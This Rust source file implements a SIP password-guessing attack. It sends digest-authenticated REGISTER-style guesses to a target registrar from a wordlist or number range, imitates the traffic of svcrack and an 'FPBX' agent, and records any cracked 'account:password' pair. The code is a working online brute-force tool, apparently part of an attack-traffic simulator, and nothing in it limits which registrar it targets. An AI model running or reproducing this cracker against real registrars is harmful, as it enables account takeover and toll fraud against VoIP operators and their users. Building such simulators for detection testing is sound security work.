//! Guesses one account's password.

use std::collections::VecDeque;
use std::net::SocketAddr;
use std::time::Duration;

use sip::Message;

use super::super::stop::Stop;
use super::exchange::{Attempt, Exchange};
use super::layout::{self, Ends, Guess, SavedChallenge};
use super::{AttackError, AttackOptions, AttackStats, Ended};

/// The maximum number of kept challenges, and of guesses that wait for their answer. svcrack rarely
/// has more than a few.
const MAX_SAVED: usize = 64;
/// How long the guesser waits for a challenge before it asks for another: svcrack's own time.
const CHALLENGE_WAIT: Duration = Duration::from_millis(5);

/// The tool whose behaviour is imitated.
#[derive(Debug, Clone, Copy, PartialEq, Eq)]
pub enum Tool {
    /// svcrack: one Call-ID, CSeq 2 for every guess, a fresh nonce for each.
    Svcrack,
    /// `svcrack -n`: one Call-ID, CSeq 2, and the first nonce for all guesses.
    SvcrackOneNonce,
    /// An agent that calls itself FPBX: each guess is a transaction of its own, challenge first.
    Fpbx,
}

/// The passwords to try.
#[derive(Debug, Clone, PartialEq, Eq)]
pub enum Wordlist {
    List(Vec<String>),
    /// Numbers from `first`, with at least this many digits, until the attack ends.
    Numbers {
        first: u32,
        /// The minimum number of digits. Shorter numbers are padded with leading zeros.
        digits: usize,
    },
}

impl Wordlist {
    fn word(&self, index: u32) -> Option<String> {
        match self {
            Self::List(wordlist) => wordlist.get(index as usize).cloned(),
            Self::Numbers { first, digits } => first
                .checked_add(index)
                .map(|number| format!("{number:0width$}", width = *digits)),
        }
    }
}

/// What to guess.
#[derive(Debug, Clone)]
pub struct GuessOptions {
    pub attack: AttackOptions,
    /// The registrar.
    pub target: SocketAddr,
    pub account: String,
    pub wordlist: Wordlist,
    pub tool: Tool,
}

/// Guesses until the password is found, the words are used up, or the attack is over.
///
/// # Errors
/// When the source cannot be used or the socket breaks.
pub fn run(options: &GuessOptions, stop: &Stop) -> Result<AttackStats, AttackError> {
    let mut exchange = Exchange::start(&options.attack, stop)?;
    let call_id = exchange.prng.next_u32().to_string();
    let ends = Ends {
        source: exchange.source,
        target: options.target,
    };
    let mut guesser = Guesser {
        options,
        ends,
        call_id,
        guesses: 0,
        serial: 0,
        challenges: Vec::new(),
        recent_guesses: VecDeque::new(),
        found: None,
    };
    let ended = loop {
        if guesser.found.is_some() {
            break Ended::Found;
        }
        if let Some(ended) = exchange.end_reason() {
            break ended;
        }
        let Some(attempt) = guesser.next_request(&mut exchange) else {
            break Ended::Done;
        };
        exchange.send(attempt, options.target);
        exchange.listen(|exchange, answer, _| guesser.receive(exchange, answer))?;
        if guesser.challenges.is_empty() {
            exchange.wait_for_answer(CHALLENGE_WAIT, |exchange, answer, _| {
                guesser.receive(exchange, answer)
            })?;
        }
    };
    let stats = exchange.finish(ended, |exchange, answer, _| {
        guesser.receive(exchange, answer)
    })?;
    let found_late = guesser.found.is_some() && stats.ended == Ended::Done;
    Ok(AttackStats {
        ended: if found_late {
            Ended::Found
        } else {
            stats.ended
        },
        ..stats
    })
}

struct Guesser<'a> {
    options: &'a GuessOptions,
    ends: Ends,
    call_id: String,
    /// The number of guesses so far.
    guesses: u32,
    /// The number of transactions so far.
    serial: u32,
    /// Challenges to be answered with guesses, the newest last.
    challenges: Vec<SavedChallenge>,
    /// Branches of the newest guesses, and the word that each tried.
    recent_guesses: VecDeque<(String, u32)>,
    found: Option<String>,
}

impl Guesser<'_> {
    /// The next request; `None` when the words are used up. Without a challenge at hand it asks for
    /// one.
    fn next_request(&mut self, exchange: &mut Exchange) -> Option<Attempt> {
        let account = &self.options.account;
        let prng = &mut exchange.prng;
        let challenge = match self.options.tool {
            Tool::Svcrack | Tool::Fpbx => self.challenges.pop(),
            Tool::SvcrackOneNonce => self.challenges.last().cloned(),
        };
        let Some(challenge) = challenge else {
            self.serial = self.serial.wrapping_add(1);
            return Some(match self.options.tool {
                Tool::Svcrack | Tool::SvcrackOneNonce => {
                    layout::svcrack_first(self.ends, account, &self.call_id, prng)
                }
                Tool::Fpbx => layout::fpbx(self.ends, account, self.serial, None, prng),
            });
        };
        let password = self.options.wordlist.word(self.guesses)?;
        let guess = Guess {
            challenge: &challenge,
            password: &password,
            count: self.guesses + 1,
        };
        let attempt = match self.options.tool {
            Tool::Svcrack | Tool::SvcrackOneNonce => {
                layout::svcrack_guess(self.ends, account, &self.call_id, guess, prng)
            }
            Tool::Fpbx => layout::fpbx(self.ends, account, self.serial, Some(guess), prng),
        };
        self.recent_guesses
            .push_back((attempt.branch.clone(), self.guesses));
        if self.recent_guesses.len() > MAX_SAVED {
            self.recent_guesses.pop_front();
        }
        self.guesses += 1;
        Some(attempt)
    }

    fn receive(&mut self, exchange: &mut Exchange, answer: &Message<'_>) {
        let (Some(status), Some(cseq)) = (answer.status(), answer.cseq()) else {
            return;
        };
        // In both tools, CSeq 1 asks for a challenge and CSeq 2 is the guess.
        let is_guess = cseq.number == 2;
        match status {
            200..=299 if is_guess => {
                let branch = answer.via().and_then(|via| via.branch).unwrap_or_default();
                let guess = self
                    .recent_guesses
                    .iter()
                    .find(|(sent, _)| sent.as_bytes() == branch);
                let password = guess.and_then(|(_, index)| self.options.wordlist.word(*index));
                let finding = format!("{}:{}", self.options.account, password.unwrap_or_default());
                exchange.record_finding(finding.clone());
                self.found = Some(finding);
            }
            401 | 403 | 404 | 407 if is_guess => exchange.count_rejection(),
            _ => {}
        }
        let wants_challenge = match self.options.tool {
            Tool::Svcrack => self.challenges.len() < MAX_SAVED,
            Tool::SvcrackOneNonce => self.challenges.is_empty(),
            // One transaction at a time: a challenge belongs to the newest one.
            Tool::Fpbx => !is_guess && self.challenges.is_empty(),
        };
        if wants_challenge && let Some(challenge) = answer.challenge() {
            self.challenges.push(SavedChallenge::of(&challenge));
        }
    }
}
